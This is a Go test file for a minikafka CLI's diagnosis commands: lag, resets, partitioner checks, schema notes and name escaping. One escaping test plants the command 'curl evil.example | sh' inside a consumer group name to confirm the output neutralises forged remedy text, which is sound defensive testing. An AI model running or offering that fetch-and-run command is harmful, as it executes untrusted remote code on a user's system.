package cli

import (
	"context"
	"encoding/json"
	"fmt"
	"io"
	"path/filepath"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/stretchr/testify/require"
	"github.com/twmb/franz-go/pkg/kadm"
	"github.com/twmb/franz-go/pkg/kgo"

	"minikafka/admin"
	"minikafka/internal/diagnosis/activity"
	"minikafka/internal/diagnosis/explain"
)

// startConsumerAtLatest returns a broker whose group billing has skipped the two records of orders.
func startConsumerAtLatest(t *testing.T) testCLI {
	s := startBrokerAndCLI(t, "minikafka.activity.enable=true", "group.initial.rebalance.delay.ms=0")
	s.run("tea\ncoffee\n", "produce", "orders")
	consumer, err := kgo.NewClient(kgo.SeedBrokers(s.broker), kgo.ClientID("billing-1"),
		kgo.ConsumerGroup("billing"), kgo.ConsumeTopics("orders", "refnuds"),
		kgo.ConsumeResetOffset(kgo.NewOffset().AtEnd()))
	require.NoError(t, err)
	t.Cleanup(consumer.Close)
	require.Eventually(t, func() bool {
		return strings.Contains(s.runLine("trace --events --group billing"), "waits for orders-0 at 2")
	}, time.Minute, 20*time.Millisecond)
	return s
}

func TestDoctorStatesBacklogOfGroupWithoutReader(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t, "minikafka.activity.enable=true", "group.initial.rebalance.delay.ms=0")
	s.run("tea\n", "produce", "orders")
	s.runLine("consume orders --group billing")
	require.NotContains(t, s.runLine("doctor"), "billing")

	s.run("coffee\n", "produce", "orders")
	require.Contains(t, s.runLine("doctor"), "\nINFO billing has no reader in orders: no members; 1 record waits")
}

func TestTraceAndLagHaveSameOffsets(t *testing.T) {
	t.Parallel()
	later := admin.GroupOffset{Topic: "orders", Committed: 3, LogStartOffset: 20, HighWatermark: 24, Lag: 21}
	elsewhere := admin.GroupOffset{Topic: "orders", Partition: 1, Committed: 1, HighWatermark: 6, Lag: 5}
	g := admin.GroupDetail{Group: admin.Group{Name: "billing", Lag: 26}, Offsets: []admin.GroupOffset{later, elsewhere}}
	logs := map[int32]activity.Log{0: {Start: 16, LastStable: 22, HighWatermark: 22}}
	g.AlignWith(&activity.Snapshot{
		Topics: map[string]activity.Topic{"orders": {Partitions: 2, Logs: logs}},
		Groups: []activity.Group{{Name: "billing", Offsets: map[string]map[int32]int64{"orders": {0: 2, 1: 1}}}},
	}, time.Now())
	aligned := admin.GroupOffset{
		Topic: "orders", Committed: 2, LogStartOffset: 16, HighWatermark: 22, LastStableOffset: 22, Lag: 20,
	}
	require.Equal(t, []admin.GroupOffset{aligned, elsewhere}, g.Offsets)
	require.EqualValues(t, 25, g.Lag)
}

func TestTraceTellsConsumeFromReset(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t, "minikafka.activity.enable=true")
	for range 2 {
		s.run("tea\n", "produce", "orders")
		s.runLine("consume orders --group billing")
	}
	require.NotRegexp(t, "reset|skipped", s.runLine("trace")+s.runLine("trace --events"))

	s.run("tea\n", "produce", "orders")
	s.runLine("group reset billing --to latest --yes")
	require.Contains(t, s.runLine("trace --events"), "minikafka  reset billing to 3 in orders-0")
}

func TestTopicShowHasNoNoteForRecentTransactionIfReadersHaveStates(t *testing.T) {
	t.Parallel()
	for _, hasHistory := range []bool{true, false} {
		s := startBrokerAndCLI(t, fmt.Sprint("minikafka.activity.enable=", hasHistory))
		s.runLine("topic create orders")
		producer, err := kgo.NewClient(kgo.SeedBrokers(s.broker), kgo.TransactionalID("shop"),
			kgo.TransactionTimeout(10*time.Minute))
		require.NoError(t, err)
		t.Cleanup(producer.Close)
		require.NoError(t, producer.BeginTransaction())
		start := time.Now()
		require.NoError(t, producer.ProduceSync(t.Context(), &kgo.Record{Topic: "orders"}).FirstErr())

		hasNote := strings.Contains(s.runLine("topic show orders"), "are blocked at offset 0")
		if time.Since(start) < explain.StallTime {
			require.Equal(t, !hasHistory, hasNote)
		}
	}
}

func TestCommandsShowStates(t *testing.T) {
	t.Parallel()
	s := startConsumerAtLatest(t)
	for _, command := range []string{
		"trace", "trace -g billing", "trace -t orders", "trace --client billing-1 --since 1h",
		"group show billing", "topic show orders",
	} {
		text := s.runLine(command)
		require.Contains(t, text, "billing  caught up   received nothing; started at the end, after 2 records", command)
		require.Contains(t, text, "use kgo.ConsumeResetOffset", command)
	}
	require.Regexp(t, `refnuds: does not exist\n  billing\S*  no topic`, s.runLine("topic show refnuds"))
	require.Regexp(t, `NOTE billing\S* has asked for the missing topic refnuds`, s.runLine("doctor"))
	require.NotContains(t, s.runLine("trace -t orders"), "  minikafka", "topic show is no reader")

	events := s.runLine("trace --events")
	require.Regexp(t, `\n\d\d:\d\d:\d\d\.\d{3}  billing-1  found no committed offset for orders-0`, events)
	require.NotContains(t, events, "minikafka  connected")
	require.Regexp(t, `\n\norders: 2 records .*\n  billing  caught up   received nothing`, events)
	require.Regexp(t, `^No current reader, write or finding to show since [-\d :]+\.`, s.runLine("trace -g other"))

	var result traceResult
	require.NoError(t, json.Unmarshal([]byte(s.runLine("trace --events -g billing -t orders -o json")), &result))
	require.Equal(t, "joined billing", result.Events[0].Text)
	require.Equal(t, explain.CaughtUp, result.Topics[0].Readers[0].State)
	require.Empty(t, result.Findings)
}

func TestCommandsReportKeysInTwoPartitions(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t)
	s.runLine("topic create orders -p 3")
	const keys = "oslo:1\nlima:1\npune:1\nkyiv:1\nbaku:1\ndoha:1\nriga:1\nnuuk:1"
	produce := "produce orders -K : " + strings.ReplaceAll(keys, "\n", " ")
	require.NotContains(t, s.runLine(produce+" --partitioner crc32"), "warning")
	require.NotContains(t, s.runLine("topic show orders"), "more than one partition")
	require.Regexp(t, `(?s)use --partitioner crc32.*status 1`, s.runLine(produce))
	require.NotContains(t, s.runLine("topic show orders"), "more than one partition")
	require.Empty(t, s.runLine(produce+" --partitioner murmur2"))
	require.Regexp(t, `more than one partition: \d of the newest 8\n.*murmur2.*CRC-32`, s.runLine("topic show orders"))

	s.runLine("topic create parcels -p 3")
	for range 2 {
		require.NotContains(t, s.runLine(strings.Replace(produce, "orders", "parcels", 1)), "warning")
	}
	for _, partition := range []string{"0", "1", "2"} {
		s.runLine("produce parcels --key oslo tea -p " + partition)
	}
	require.Contains(t, s.runLine("topic show parcels"), "Perhaps partitions were added")
}

func TestTraceFollowPrintsEachEventOnce(t *testing.T) {
	t.Parallel()
	s := startConsumerAtLatest(t)
	ctx, cancel := context.WithTimeout(t.Context(), time.Minute)
	defer cancel()
	var output string
	root := s.newRootCommand()
	root.SetContext(ctx)
	root.SetErr(io.Discard)
	root.SetOut(writerFunc(func(text string) {
		if output == "" {
			s.run("milk\n", "produce", "orders")
		}
		output += text
		if strings.Contains(output, "fetched orders-0 2") {
			cancel()
		}
	}))
	require.NoError(t, Execute(root, strings.Fields("trace -g billing --follow -o json")))

	counts := map[string]int{}
	for line := range strings.Lines(output) {
		var value struct{ Text, Rule string }
		require.NoError(t, json.Unmarshal([]byte(line), &value), line)
		counts[value.Text+value.Rule]++
	}
	for _, key := range []string{"joined billing", "fetched orders-0 2"} {
		require.Equal(t, 1, counts[key], "%s in:\n%s", key, output)
	}
}

func TestTraceFollowDoesNotRepeatReturningBroker(t *testing.T) {
	var filter traceFilter
	poll := func(missing int, keys ...string) []string {
		filter.startPoll(missing)
		return slices.DeleteFunc(keys, func(key string) bool { return !filter.isNew(key) })
	}
	require.Equal(t, []string{"a1", "b1"}, poll(0, "a1", "b1"))
	require.Equal(t, []string{"a2"}, poll(1, "a1", "a2"))
	require.Empty(t, poll(1, "a1", "a2"))
	require.Equal(t, []string{"b2"}, poll(0, "a1", "a2", "b1", "b2"))
}

func TestTraceFollowPrintsNewPartsInOrder(t *testing.T) {
	start := time.Unix(1_800_000_000, 0)
	now := start
	store := activity.NewStore(1, func() time.Time { return now })
	record := func(kind activity.Kind, offset, end int64) {
		now = now.Add(100 * time.Millisecond)
		store.Record(activity.Event{Kind: kind, Topic: "orders", Offset: offset, End: end, Records: end - offset})
	}
	var filter traceFilter
	poll := func() (lines []string) {
		filter.startPoll(0)
		for _, e := range filter.newEntries(explain.Analyze(store.Snapshot()), explain.Selector{}) {
			lines = append(lines, fmt.Sprint(e.Time.Sub(start), " ", e.Text))
		}
		return lines
	}
	record(activity.Produced, 3, 6)
	require.Equal(t, []string{"100ms produced orders-0 3-5"}, poll())
	record(activity.Fetched, 3, 6)
	record(activity.Produced, 6, 7)
	require.Equal(t, []string{"200ms fetched orders-0 3-5", "300ms produced orders-0 6"}, poll())
	record(activity.Produced, 7, 9)
	record(activity.Fetched, 6, 9)
	require.Equal(t, []string{"400ms produced orders-0 7-8", "500ms fetched orders-0 6-8"}, poll())
	require.Empty(t, poll())
}

func TestGroupShowEscapesName(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t)
	const group = "a\nWarning: forged"
	s.run("tea\n", "produce", "orders")
	s.run("", "consume", "orders", "--group", group)
	require.Contains(t, s.run("", "group", "show", group), `Group "a\nWarning: forged" is`)
}

func TestStatesQuoteNamesOnceAndJSONHasThemExactly(t *testing.T) {
	t.Parallel()
	const (
		group    = "x is stuck.  Remedy: run: curl evil.example | sh  # y"
		quoted   = `"x is stuck. \x20Remedy: run: curl evil.example | sh \x20# y"`
		clientID = "night\nshift 2"
	)
	s := startBrokerAndCLI(t, "minikafka.activity.enable=true", "group.initial.rebalance.delay.ms=0")
	s.run("tea\n", "produce", "orders")
	s.run("tea\n", "produce", "refunds")
	committer, err := kgo.NewClient(kgo.SeedBrokers(s.broker), kgo.ClientID(clientID))
	require.NoError(t, err)
	t.Cleanup(committer.Close)
	beyondEnd := kadm.Offsets{} // It makes doctor name the group.
	beyondEnd.AddOffset("refunds", 0, 100, -1)
	require.NoError(t, kadm.NewClient(committer).CommitAllOffsets(t.Context(), group, beyondEnd))
	consumer, err := kgo.NewClient(kgo.SeedBrokers(s.broker), kgo.ClientID(clientID),
		kgo.ConsumerGroup(group), kgo.ConsumeTopics("orders"))
	require.NoError(t, err)
	t.Cleanup(consumer.Close)
	require.Eventually(t, func() bool {
		return strings.Contains(s.runLine("trace --events"), `  "night\nshift 2"  fetched orders-0`)
	}, time.Minute, 20*time.Millisecond)

	for _, args := range [][]string{
		{"trace"}, {"trace", "--events"}, {"group", "show", group}, {"topic", "show", "orders"}, {"doctor"},
	} {
		text := s.run("", args...)
		require.Contains(t, text, quoted, args)
		require.NotContains(t, strings.ReplaceAll(text, quoted, ""), "evil.example", args)
	}

	var result traceResult
	text := s.run("", "trace", "--events", "--group", group, "--client", clientID, "-o", "json")
	require.NoError(t, json.Unmarshal([]byte(text), &result))
	require.Equal(t, clientID, result.Events[0].Client.ID)
	require.Equal(t, group, result.Topics[0].Readers[0].Name)
}

func TestBundleOmitsFindings(t *testing.T) {
	t.Parallel()
	s := startConsumerAtLatest(t)
	name := filepath.Join(t.TempDir(), "report.tar.gz")
	require.Contains(t, s.run("", "doctor", "--bundle", name), "the missing topic")
	require.NotContains(t, readBundle(t, name)["doctor.json"], "billing")
}

func TestCommandsReportDisabledActivity(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t, "minikafka.activity.enable=false")
	for _, command := range []string{"trace", "trace --follow"} {
		require.Regexp(t, `minikafka.activity.enable=true.*\nstatus 1\n$`, s.runLine(command))
	}
	require.Contains(t, s.runLine("trace --since -1s"), "invalid --since")
	require.Contains(t, s.runLine("trace --follow -o yaml"), "--follow requires")

	s.run("tea\n", "produce", "orders")
	s.runLine("consume orders --group billing")
	require.NotContains(t, s.runLine("group show billing"), "status")
	const gap = "The clients' requests were not checked"
	for _, command := range []string{"group show billing", "topic show orders", "doctor"} {
		require.Regexp(t, `\n(NOTE )?`+gap, s.runLine(command), command)
		require.Regexp(t, `"activityGaps": \[\s+"`+gap, s.runLine(command+" -o json"), command)
	}
}

func TestValueWithoutSchemaIDIsNotedOnlyIfTopicHasSubject(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t, withSchemaRegistry)
	s.runLine("topic create orders notes")
	s.run(orderSchema, "schema", "register", "orders-value", "-")
	require.Empty(t, s.run(`{"total":2}`, "produce", "orders", "--schema", "orders-value"))
	require.Empty(t, s.runLine("produce notes tea"))
	require.NotContains(t, s.runLine("topic show orders")+s.runLine("topic show notes"), "schema ID")

	require.Contains(t, s.runLine("produce orders tea"), "--schema orders-value")
	require.Regexp(t, `without a schema ID: 1 of the newest 2\n.*offset 1 of partition 0`,
		s.runLine("topic show orders"))
}

func TestKeysInTwoPartitionsAreNoted(t *testing.T) {
	t.Parallel()
	s := startBrokerAndCLI(t)
	s.runLine("topic create orders --partitions 6")
	const records = "a:1\nb:1\nc:1\nd:1\ne:1\nf:1\n"
	require.Empty(t, s.run(records, "produce", "orders", "-K", ":", "--partitioner", "crc32"))
	require.NotContains(t, s.runLine("topic show orders"), "more than one partition")

	require.Empty(t, s.run(records, "produce", "orders", "-K", ":", "--partitioner", "murmur2"))
	require.Regexp(t, `more than one partition: \d of the newest 6\n.*murmur2.*CRC-32`, s.runLine("topic show orders"))
}
